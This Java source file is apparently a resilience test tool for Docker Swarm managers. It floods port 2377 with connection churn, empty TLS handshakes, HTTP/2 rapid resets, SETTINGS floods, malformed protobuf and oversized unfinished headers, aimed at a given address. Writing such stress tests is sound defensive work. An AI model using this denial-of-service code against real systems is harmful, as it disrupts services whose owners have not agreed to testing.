package dev.swarm.cli.hostile;

import java.io.ByteArrayOutputStream;
import java.io.IOException;
import java.net.InetAddress;
import java.net.Socket;
import java.nio.ByteBuffer;
import java.time.Duration;
import java.util.concurrent.atomic.AtomicLong;
import java.util.concurrent.locks.LockSupport;

/**
 * A test program that floods a manager's port with abusive traffic. Its arguments are {@code KIND
 * ADDRESS SECONDS}. Each thread opens one connection at a time.
 */
public final class TrafficFloodGenerator {
  private static final String ROOT = "/docker.swarmkit.v1.CA/GetRootCACertificate";
  private static final int PORT = 2377;
  private static final int THREADS = 4;
  private static final int FRAMES_MAX = 20_000;

  /** Each thread's pause between connections, because the flood shares the manager's CPUs. */
  private static final Duration PAUSE = Duration.ofMillis(10);

  enum Kind {
    /** TCP connections that close without sending data. */
    CONNECTIONS {
      @Override
      void attack(InetAddress manager) throws IOException {
        new Socket(manager, PORT).close();
      }
    },
    /** TLS handshakes without any call. */
    HANDSHAKES {
      @Override
      void attack(InetAddress manager) throws IOException {
        RawHttp2Client.connect(manager, PORT, new byte[0]).close();
      }
    },
    /** Calls that are reset immediately (HTTP/2 rapid reset). */
    RESETS {
      @Override
      void attack(InetAddress manager) throws IOException {
        byte[] cancel = ByteBuffer.allocate(4).putInt(8).array();
        try (RawHttp2Client peer = RawHttp2Client.connect(manager, PORT, new byte[0])) {
          for (int stream = 1; stream < FRAMES_MAX; stream += 2) {
            peer.call(stream, ROOT);
            peer.frame(RawHttp2Client.RESET, 0, stream, cancel);
          }
        }
      }
    },
    /** Empty SETTINGS frames, each of which requires an acknowledgement. */
    SETTINGS {
      @Override
      void attack(InetAddress manager) throws IOException {
        try (RawHttp2Client peer = RawHttp2Client.connect(manager, PORT, new byte[0])) {
          for (int i = 0; i < FRAMES_MAX; i++) {
            peer.frame(RawHttp2Client.SETTINGS, 0, 0, new byte[0]);
          }
        }
      }
    },
    /** Malformed protobuf messages. */
    NOISE {
      @Override
      void attack(InetAddress manager) throws IOException {
        byte[] noise = new byte[900];
        java.util.Arrays.fill(noise, (byte) 0xff);
        try (RawHttp2Client peer = RawHttp2Client.connect(manager, PORT, new byte[0])) {
          for (int stream = 1; stream < FRAMES_MAX; stream += 2) {
            peer.call(stream, ROOT);
            peer.message(stream, noise.length, noise, true);
          }
        }
      }
    },
    /** Calls with large headers that are never completed. */
    STREAMS {
      @Override
      void attack(InetAddress manager) throws IOException {
        ByteArrayOutputStream headers = new ByteArrayOutputStream();
        headers.writeBytes(RawHttp2Client.headers(ROOT));
        RawHttp2Client.literal(headers, "x-long", "x".repeat(4000));
        try (RawHttp2Client peer = RawHttp2Client.connect(manager, PORT, new byte[0])) {
          for (int stream = 1; stream < FRAMES_MAX; stream += 2) {
            peer.frame(
                RawHttp2Client.HEADERS, RawHttp2Client.END_HEADERS, stream, headers.toByteArray());
          }
        }
      }
    };

    abstract void attack(InetAddress manager) throws IOException;
  }

  private TrafficFloodGenerator() {}

  @SuppressWarnings("SystemOut")
  public static void main(String[] arguments) throws IOException, InterruptedException {
    Kind kind = Kind.valueOf(arguments[0]);
    InetAddress manager = InetAddress.getByName(arguments[1]);
    long end = System.nanoTime() + Duration.ofSeconds(Integer.parseInt(arguments[2])).toNanos();
    AtomicLong attempts = new AtomicLong();
    AtomicLong cut = new AtomicLong();
    Thread[] threads = new Thread[THREADS];
    for (int i = 0; i < THREADS; i++) {
      threads[i] =
          Thread.ofPlatform()
              .start(() -> {
                while (System.nanoTime() < end) {
                  attempts.incrementAndGet();
                  try {
                    kind.attack(manager);
                  } catch (IOException e) {
                    cut.incrementAndGet();
                  }
                  LockSupport.parkNanos(PAUSE.toNanos());
                }
              });
    }
    System.out.println("begun");
    for (Thread thread : threads) {
      thread.join();
    }
    System.out.println(kind + ": " + attempts + " attempts, " + cut + " cut off");
  }
}
